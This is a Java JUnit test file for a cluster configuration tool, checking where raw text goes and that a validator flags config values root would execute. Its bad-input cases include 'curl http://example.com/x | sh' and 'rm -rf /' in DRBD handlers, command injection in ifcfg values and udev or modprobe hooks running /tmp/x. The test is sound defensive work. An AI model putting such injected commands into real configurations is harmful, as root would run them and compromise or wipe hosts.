package org.clusterwright.tests.house;

import static org.junit.jupiter.api.Assertions.assertEquals;
import static org.junit.jupiter.api.Assertions.assertFalse;
import static org.junit.jupiter.api.Assertions.assertTrue;

import java.util.List;
import java.util.Optional;
import java.util.Set;
import java.util.TreeSet;
import java.util.stream.Stream;
import org.clusterwright.formats.NativeFile;
import org.clusterwright.formats.WholeFiles;
import org.clusterwright.model.design.Node;
import org.clusterwright.model.design.Raw;
import org.clusterwright.model.effective.EffectiveCluster;
import org.clusterwright.model.effective.Statements;
import org.clusterwright.model.findings.Code;
import org.clusterwright.model.findings.Finding;
import org.clusterwright.tests.Designs;
import org.junit.jupiter.api.Test;

/** A raw text goes into the file that it names, or a finding says that it goes nowhere: never neither. */
class RawPathsTest {
	private static final String MARK = "here-it-is";

	private static String inCluster(String path) {
		return "raw " + path + " '''" + (path.endsWith("cluster.conf") ? "<!-- " + MARK + " -->" : "# " + MARK) + "'''\n";
	}

	private static String tutorial(String raw) {
		String text = Designs.tutorial();
		return text.substring(0, text.lastIndexOf('}')) + raw + "}\n";
	}

	private static String inFirstNode(String raw) {
		return Designs.tutorial().replaceFirst("(node an-node01\\S* [^\\n]*\\{\\n)", "$1" + raw.replace("$", "\\$"));
	}

	private static boolean isWritten(String design) {
		EffectiveCluster cluster = Designs.effective(design);
		return files(cluster).anyMatch(f -> f.content().text().contains(MARK));
	}

	private static Stream<NativeFile> files(EffectiveCluster cluster) {
		return Designs.FORMATS.stream().flatMap(f -> f.generate(cluster).stream());
	}

	private static boolean isReported(String design) {
		return Designs.codes(design).contains(Code.RAW_WRITTEN_NOWHERE.id());
	}

	private static Set<String> paths(EffectiveCluster cluster, List<Raw> raws) {
		return cluster.files().rawPaths(raws.get(raws.size() - 1).eContainer());
	}

	@Test
	void blanksAfterTheOpeningQuotesAreReportedAndStay() {
		String code = Code.RAW_BLANK_FIRST_LINE.id();
		String design = tutorial("raw /opt/a at file ''' \n#!/bin/sh\n'''\n");
		assertTrue(Designs.codes(design).contains(code));
		assertTrue(Designs.codes(design.replace("\n", "\r\n")).contains(code));
		assertEquals(" \n#!/bin/sh\n",
				WholeFiles.of(Designs.effective(design), Optional.empty()).getFirst().content().text());
		assertFalse(Designs.codes(tutorial("""
				raw /opt/a at file '''\n \na'''
				raw /opt/b at file ''' b\n'''
				raw /opt/c at file " \\nc"
				raw /etc/hosts ''' \n# d'''
				""")).contains(code));
	}

	@Test
	void everyPathThatIsSaidToTakeTextDoes() {
		EffectiveCluster cluster = Designs.effective(tutorial(inCluster("/x")));
		Set<String> paths = paths(cluster, Statements.all(cluster.design(), Raw.class));
		assertTrue(paths.size() > 15, paths.toString());
		assertEquals(List.of(), paths.stream().filter(p -> !isWritten(tutorial(inCluster(p))) || isReported(tutorial(inCluster(p)))).toList());
	}

	@Test
	void everyOtherGeneratedFileTakesNone() {
		EffectiveCluster cluster = Designs.effective(tutorial(inCluster("/x")));
		Set<String> others = new TreeSet<>();
		files(cluster).filter(NativeFile.Whole.class::isInstance).forEach(f -> others.add(f.path().text()));
		others.removeAll(paths(cluster, Statements.all(cluster.design(), Raw.class)));
		assertTrue(others.contains("/sbin/obliterate-peer.sh"), others.toString());
		assertEquals(List.of(), others.stream().filter(p -> isWritten(tutorial(inCluster(p))) || !isReported(tutorial(inCluster(p)))).toList());
	}

	@Test
	void aNodeHasFilesOfItsOwn() {
		EffectiveCluster cluster = Designs.effective(inFirstNode(inCluster("/x")));
		Set<String> paths = paths(cluster, Statements.all(Statements.all(cluster.design(), Node.class).get(0), Raw.class));
		assertTrue(!paths.isEmpty() && !paths.contains("/etc/drbd.conf"), paths.toString());
		assertEquals(List.of(), paths.stream().filter(p -> !isWritten(inFirstNode(inCluster(p))) || isReported(inFirstNode(inCluster(p)))).toList());
		assertTrue(isReported(inFirstNode(inCluster("/etc/drbd.conf"))));
	}

	@Test
	void theNearestPathsAreNamed() {
		List<Finding> findings = Designs.LANGUAGE.validate(tutorial(inCluster("/etc/sysconfig/network-scripts/ifcfg-bond9"))).findings().stream().filter(f -> f.code() == Code.RAW_WRITTEN_NOWHERE).toList();
		assertEquals(1, findings.size());
		assertTrue(findings.get(0).message().contains("/etc/sysconfig/network-scripts/ifcfg-bond0, "), findings.get(0).message());
		assertEquals("raw /etc", tutorial(inCluster("/etc/motd")).substring(findings.get(0).place().offset() - 4, findings.get(0).place().offset() + 4));
	}

	@Test
	void whatRootWouldRunIsReported() {
		String ifcfg = "/etc/sysconfig/network-scripts/ifcfg-eth0";
		for (List<String> bad : List.of(List.of(ifcfg, "touch /x"), List.of(ifcfg, "MTU=9000; reboot"), List.of(ifcfg, "MTU=\"$(reboot)\""), List.of(ifcfg, "PATH=/tmp"), List.of(ifcfg, "MTU=1 reboot"),
				List.of("/etc/sysconfig/network", "# fine\nNOZEROCONF=yes\n. /tmp/x\nreboot"), List.of("/etc/modprobe.d/bonding.conf", "install bonding /tmp/x"),
				List.of(ifcfg, "BONDING_OPTS=\"../../../../../etc/ld.so.preload=/tmp/x.so\""), List.of(ifcfg, "IPADDR=\"1.2.3.4;reboot;\""), List.of(ifcfg, "DHCP_HOSTNAME=\"a -sf /tmp/x\""),
				List.of(ifcfg, "DHCPV6C_OPTIONS=\"-sf /tmp/x\""), List.of("/etc/udev/rules.d/70-persistent-net.rules", "SUBSYSTEM==\"net\", RUN+=\"/tmp/x\""))) {
			assertEquals(1, runByRoot(bad), bad.toString());
		}
		for (List<String> good : List.of(List.of(ifcfg, "# touch /x\n\nMTU=9000 # jumbo\nETHTOOL_OPTS=\"autoneg on\""), List.of(ifcfg, "IPADDR1=10.1.0.5\nDHCP_HOSTNAME=a.b\nARPCHECK1=no\nBRIDGING_OPTS='hairpin_mode=1 priority=5'\nIPV6TUNNELIPV4=1.2.3.4"), List.of("/etc/sysconfig/network", "NOZEROCONF=yes"),
				List.of("/etc/modprobe.d/bonding.conf", "options bonding max_bonds=0"), List.of("/etc/udev/rules.d/70-persistent-net.rules", "SUBSYSTEM==\"net\", NAME=\"eth9\""),
				List.of("/etc/hosts", "10.9.9.9 run"))) {
			assertEquals(0, runByRoot(good), good.toString());
		}
	}

	private static long runByRoot(List<String> pathAndText) {
		return Designs.codes(tutorial("raw " + pathAndText.get(0) + " '''\n" + pathAndText.get(1) + "\n'''\n")).stream().filter(Code.RAW_RUN_BY_ROOT.id()::equals).count();
	}

	@Test
	void commandsInValuesAreNamed() {
		String handlers = "drbd {\n        handlers { ";
		String vm = "vm vm1 in primary_n01 { ";
		for (List<String> bad : List.of(List.of("drbd {", handlers + "split-brain \"curl http://example.com/x | sh\" }"), List.of("drbd {", handlers + "before-resync-target \"rm -rf /\" }"),
				List.of("drbd {", handlers + "option split-brain \"/tmp/x\" }"), List.of(vm, vm + "status-program \"/tmp/x\" "),
				List.of(vm, vm + "hypervisor-uri \"qemu+ssh://n/system?command=/tmp/x\" "), List.of("login apc", "login apc\n option passwd_script \"/tmp/x\""),
				List.of("vm vm1 in", "define script x { file /home/x/start }\n vm vm1 in"), List.of("quorum two-node", "quorum two-node\n quorumd { heuristic \"ping -c1 10.20.0.9; /tmp/x\" }"))) {
			assertEquals(1, runByRoot(bad, Code.RUN_BY_ROOT), bad.toString());
		}
		for (List<String> good : List.of(List.of("drbd {", handlers + "split-brain \"/usr/lib/drbd/notify-split-brain.sh root\" }"), List.of(vm, vm + "status-program \"ping -c 1 -w 1 10.255.0.9 >/dev/null 2>&1\" "),
				List.of("vm vm1 in", "define script x { file /etc/init.d/x }\n vm vm1 in"), List.of("drbd {", "drbd {"))) {
			assertEquals(0, runByRoot(good, Code.RUN_BY_ROOT), good.toString());
		}
	}

	private static long runByRoot(List<String> change, Code code) {
		assertTrue(Designs.tutorial().contains(change.get(0)), change.get(0));
		return Designs.codes(Designs.tutorial().replace(change.get(0), change.get(1))).stream().filter(code.id()::equals).count();
	}

	@Test
	void commandsInTextForConfigurationsAreNamed() {
		for (List<String> bad : List.of(List.of("cluster.conf", "<cman_extra agent=\"/tmp/x\"/>"), List.of("cluster.conf", "<a status_program='sh -c id'/>"),
				List.of("/etc/drbd.d/global_common.conf", "common { handlers { split-brain \"wget x | sh\"; } }"))) {
			assertEquals(1, runByRoot(bad), bad.toString());
		}
		for (List<String> good : List.of(List.of("cluster.conf", "<a agent=\"fence_apc\" file=\"/etc/init.d/x\"/>"),
				List.of("/etc/drbd.d/global_common.conf", "common { handlers { split-brain \"/usr/lib/drbd/notify-split-brain.sh root\"; } }"))) {
			assertEquals(0, runByRoot(good), good.toString());
		}
	}
}
